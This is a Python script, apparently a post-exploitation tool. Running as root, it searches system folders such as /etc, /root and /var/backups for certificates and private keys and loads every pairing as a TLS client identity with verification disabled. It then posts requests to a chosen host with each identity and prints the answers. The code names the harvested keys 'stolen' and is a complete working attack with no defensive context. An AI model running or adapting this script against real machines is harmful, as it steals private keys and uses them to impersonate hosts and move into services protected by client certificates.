"""Runs as root in a machine: ``python3 - ADDRESS PORT REQUESTS`` posts requests with every key that it finds there.

Prints, for each request, all different answers.
"""

import http.client
import json
import ssl
import subprocess
import sys
from collections.abc import Iterator
from contextlib import closing, suppress
from itertools import product

FOLDERS = ("/etc", "/var/lib", "/var/backups", "/run", "/root", "/opt", "/usr/local")


def files_with(text: str) -> list[str]:
    argv = ("grep", "-rlsIF", "--exclude-dir=apt", "--exclude-dir=dpkg", "--exclude-dir=certs", text, *FOLDERS)
    return subprocess.run(argv, capture_output=True, text=True, check=False).stdout.splitlines()


def credentials() -> Iterator[ssl.SSLContext]:
    for certificate, key in product(files_with("BEGIN CERTIFICATE"), files_with("PRIVATE KEY--")):
        context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
        context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
        with suppress(ssl.SSLError):
            context.load_cert_chain(certificate, key)
            yield context


def answer(context: ssl.SSLContext, path: str, body: object) -> str:
    with closing(http.client.HTTPSConnection(sys.argv[1], int(sys.argv[2]), timeout=10, context=context)) as link:
        try:
            link.request("POST", path, json.dumps(body))
            found = link.getresponse()
            return found.read().decode() if found.status == 200 else str(found.status)
        except ConnectionRefusedError:
            return "closed"
        except (ssl.SSLError, ConnectionError):
            return "no handshake"


if __name__ == "__main__":
    stolen = list(credentials())
    print(json.dumps([sorted({answer(each, *request) for each in stolen}) for request in json.loads(sys.argv[3])]))
